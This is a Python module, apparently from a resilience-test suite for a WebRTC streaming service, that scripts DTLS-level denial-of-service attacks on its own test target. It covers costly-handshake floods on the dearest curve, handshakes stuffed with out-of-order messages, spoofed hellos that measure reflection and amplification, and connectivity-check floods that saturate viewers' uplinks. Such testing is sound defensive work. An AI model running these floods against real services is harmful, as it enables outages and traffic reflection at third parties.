"""Strangers who begin DTLS handshakes, with canned records that cost them nothing, and never finish one."""

import asyncio
import contextlib
import os
import struct
from concurrent.futures import ProcessPoolExecutor

from . import attack, require, understood
from .browser import UPGRADE, frames
from .channels import SIGNAL, channel_socket, connectivity_check, offer, open_channel
from .gateway import Load
from .tracker import address_field

ALERT, HANDSHAKE = 21, 22
CLIENT_HELLO, SERVER_KEY_EXCHANGE, CLIENT_KEY_EXCHANGE = 1, 12, 16
P256, P384 = 23, 24
UDP_HEADERS = 28
PATIENCE_S = 1


def record(kind, body):
    return struct.pack(">BH8xH", kind, 0xFEFD, len(body)) + body


def message(kind, number, body=b""):
    length = len(body).to_bytes(3, "big")
    return record(HANDSHAKE, bytes([kind]) + length + struct.pack(">H", number) + bytes(3) + length + body)


def client_hello(curve):
    """The shortest that is answered: one suite, one curve, and the extended master secret."""
    extensions = struct.pack(">HHHHHH", 23, 0, 10, 4, 2, curve)
    return message(CLIENT_HELLO, 0, struct.pack(">H34xHHBBH", 0xFEFD, 2, 0xC02B, 1, 0, len(extensions)) + extensions)


def servers_point(flight):
    """With its length in front. It will do as the client's too."""
    while flight:
        if flight[0] == HANDSHAKE and flight[13] == SERVER_KEY_EXCHANGE:
            return flight[28 : 29 + flight[28]]
        flight = flight[13 + int.from_bytes(flight[11:13], "big") :]


class Tab:
    """A WebSocket to the origin, on which a stranger makes offers."""

    @classmethod
    async def open(cls, target, source=None):
        tab = cls()
        tab.reader, tab.writer = await asyncio.open_connection(*target.origin, local_addr=(source or target.source, 0))
        tab.writer.write(UPGRADE)
        await tab.reader.readuntil(b"\r\n\r\n")
        tab.writer.write(frames([os.urandom(16)]))
        return tab

    async def receive(self):
        length = (await self.reader.readexactly(2))[1]
        return await self.reader.readexactly(length if length < 126 else int.from_bytes(await self.reader.readexactly(2), "big"))

    async def call(self, viewer=None):
        """Offers to the origin, or by way of it to a `viewer`. Returns a check that will be answered."""
        self.writer.write(frames([SIGNAL + b"\2" + address_field(viewer) + offer()[2:] if viewer else offer()]))
        answer = await self.receive()
        return connectivity_check(answer[7:] if viewer else answer)

    def close(self):
        self.writer.close()


def send_checks(udp, check):
    """Enough that, with the shortest hello, they come to a third of the flight that answers it."""
    return sum(udp.send(check) + UDP_HEADERS for _ in range(3))


async def receive_flight(udp):
    while (datagram := await asyncio.get_running_loop().sock_recv(udp, 1500))[0] != HANDSHAKE:
        pass
    return datagram


def ignoring_failures():
    return contextlib.suppress(OSError, EOFError, asyncio.TimeoutError)


def keep_opening_channels(load, source):
    """An honest browser in another prefix, once a second."""

    async def browser():
        load.seen["calls"] += 1
        for _ in range(3):
            with channel_socket(load.target, source) as udp, ignoring_failures():
                await asyncio.wait_for(open_channel(load.target, udp), PATIENCE_S)
                load.seen["channels"] += 1
                return

    load.at_rate(1, lambda: load.target.time_left() > 4 * PATIENCE_S and load.start(browser))


async def dearest_curve(target):
    """The dearer of two on which the origin will agree keys, and a point on it."""
    for curve in P384, P256, P384, P256:
        with ignoring_failures(), contextlib.closing(await Tab.open(target)) as tab, channel_socket(target, target.source) as udp:
            send_checks(udp, await tab.call())
            udp.send(client_hello(curve))
            return curve, servers_point(await asyncio.wait_for(receive_flight(udp), PATIENCE_S / 2))
    understood(False, "no hello was answered")


def keep_agreeing_keys(target, curve, point):
    """Returns how often it was answered."""
    load, flight = Load(target), client_hello(curve) + message(CLIENT_KEY_EXCHANGE, 1, point)

    async def agree_keys(tab, udp):
        send_checks(udp, await tab.call())
        udp.send(flight)
        udp.send(record(ALERT, b"\2\x28"))
        await receive_flight(udp)
        load.seen["handshakes"] += 1

    async def client():
        with ignoring_failures(), contextlib.closing(await Tab.open(target)) as tab, channel_socket(target, target.source) as udp:
            while target.time_left():
                await asyncio.wait_for(agree_keys(tab, udp), 3 * PATIENCE_S)
                await asyncio.sleep(0.02)

    load.over_and_over(700, client)
    load.finish()
    return load.seen["handshakes"]


@attack(cap_kbps=100_000, prefixes=1)
def costly_handshakes(target):
    "One address with no ticket has the origin agree keys on its dearest curve, hangs up and calls again, on 2,100 WebSockets at once."
    curve, point = asyncio.run(dearest_curve(target))
    with ProcessPoolExecutor(3) as pool:
        floods, load = [pool.submit(keep_agreeing_keys, target, curve, point) for _ in range(3)], Load(target)
        keep_opening_channels(load, target.addresses[0])
        load.finish()
    handshakes, opened, calls = sum(it.result() for it in floods), load.seen["channels"], load.seen["calls"]
    evidence = f"{handshakes} handshakes on {'P-384' if curve == P384 else 'P-256'}; {opened} of {calls} browsers elsewhere opened a channel"
    understood(handshakes > 1_000, evidence)
    require(opened == calls, evidence)
    return evidence


@attack(cap_kbps=100_000)
def stuffed_handshakes(target):
    "One address with no ticket opens 200 channels a second, and gives each 6 kB of handshake messages that must wait for an earlier one."
    load = Load(target)
    stuffing = [b"".join(message(CLIENT_KEY_EXCHANGE, 8 * datagram + it) for it in range(8)) for datagram in range(1, 30)]

    async def stuff():
        with contextlib.closing(await Tab.open(target)) as tab, channel_socket(target, target.source) as udp:
            send_checks(udp, await tab.call())
            udp.send(client_hello(P256))
            await receive_flight(udp)
            for datagram in stuffing:
                udp.send(datagram)
            load.seen["channels"] += 1
            tab.close()
            # So that the next does not get the same port.
            await asyncio.sleep(10)

    async def client():
        with ignoring_failures():
            await asyncio.wait_for(stuff(), 15)

    load.at_rate(200, lambda: load.start(client))
    evidence = f"{load.finish()} were stuffed"
    understood(load.seen["channels"] > 1_000, evidence)
    return evidence


@attack(prefixes=1)
def reflected_handshakes(target):
    "A stranger with no ticket sends the origin and the viewers checks and a hello in another's name, and says no more."
    load, ratios = Load(target), {"the origin": [], "a viewer": []}

    async def reflect(viewer):
        # The attacker has this address only so that it can count what arrives there.
        with ignoring_failures(), contextlib.closing(await Tab.open(target)) as tab, channel_socket(target, target.addresses[0]) as udp:
            udp.connect(viewer or target.origin)
            check, replies = await asyncio.wait_for(tab.call(viewer), PATIENCE_S), []
            sent = send_checks(udp, check) + udp.send(client_hello(P256)) + UDP_HEADERS
            await asyncio.sleep(8)
            with contextlib.suppress(BlockingIOError):
                while True:
                    replies.append(udp.recv(1500))
            if any(it[0] == HANDSHAKE for it in replies):
                ratios["a viewer" if viewer else "the origin"].append(sum(len(it) + UDP_HEADERS for it in replies) / sent)

    for viewer in [None] * 4 + target.viewers:
        load.start(lambda: reflect(viewer))
    load.finish()
    understood(all(ratios.values()), "the hellos were not answered")
    evidence = " and ".join(f"{who} sent {max(all_of):.1f} times as much" for who, all_of in ratios.items())
    require(max(map(max, ratios.values())) <= 3, evidence)
    return evidence


@attack(viewers=12, uplinks_kbps=(500, 4_000), cap_kbps=25_000)
def checks_at_viewers(target):
    "A stranger with no ticket opens a channel to each viewer, and sends it 3 Mbit/s of checks, whose answers would fill its uplink."
    load, checks = Load(target), {}
    udp = load.udp(lambda _: "answers")

    async def keep_a_channel(viewer):
        while target.time_left():
            with ignoring_failures(), contextlib.closing(await Tab.open(target)) as tab:
                checks[viewer] = await asyncio.wait_for(tab.call(viewer), PATIENCE_S)
                await asyncio.sleep(5)

    def flood():
        for viewer, check in checks.items():
            udp.sendto(check, viewer)

    for viewer in target.viewers:
        load.start(lambda: keep_a_channel(viewer))
    load.at_rate(4_000, flood)
    return load.finish("answers")
